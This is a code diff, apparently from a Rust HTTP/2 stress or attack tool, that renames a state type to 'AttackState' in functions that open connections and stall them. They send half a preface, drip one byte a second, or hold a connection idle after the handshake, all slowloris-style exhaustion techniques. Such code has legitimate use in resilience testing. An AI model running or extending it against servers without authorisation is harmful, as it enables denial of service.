@@ -9,7 +9,7 @@ use tokio::{
 };
 
 use super::{
-    Crowd, floods,
+    AttackState, floods,
     frames::{ACK, HEADER_BYTES, PING, PREFACE, SETTINGS, frame, handshake},
 };
 
@@ -27,7 +27,7 @@ pub(super) async fn silent(stream: TcpStream) -> io::Result<()> {
 }
 
 /// Sends half of the preface, and then nothing.
-pub(super) async fn half_open(crowd: &Crowd, mut stream: TcpStream) -> io::Result<()> {
+pub(super) async fn half_open(crowd: &AttackState, mut stream: TcpStream) -> io::Result<()> {
     let half = &PREFACE[..PREFACE.len() / 2];
     stream.write_all(half).await?;
     crowd.sent(half.len());
@@ -35,7 +35,7 @@ pub(super) async fn half_open(crowd: &Crowd, mut stream: TcpStream) -> io::Resul
 }
 
 /// Sends a byte a second, and begins again after the last.
-pub(super) async fn byte_by_byte(crowd: &Crowd, stream: TcpStream, bytes: &[u8]) -> io::Result<()> {
+pub(super) async fn byte_by_byte(crowd: &AttackState, stream: TcpStream, bytes: &[u8]) -> io::Result<()> {
     let (read, mut write) = stream.into_split();
     let drip = async {
         for byte in bytes.iter().cycle() {
@@ -53,7 +53,7 @@ pub(super) async fn byte_by_byte(crowd: &Crowd, stream: TcpStream, bytes: &[u8])
 
 /// Makes a full handshake, sends these frames, and then only keeps the connection alive: settings and pings are
 /// answered.
-pub(super) async fn hold_after_handshake(crowd: &Crowd, mut stream: TcpStream, frames: &[u8]) -> io::Result<()> {
+pub(super) async fn hold_after_handshake(crowd: &AttackState, mut stream: TcpStream, frames: &[u8]) -> io::Result<()> {
     let begin = [handshake(WINDOW_BYTES), frames.to_vec()].concat();
     stream.write_all(&begin).await?;
     crowd.sent(begin.len());
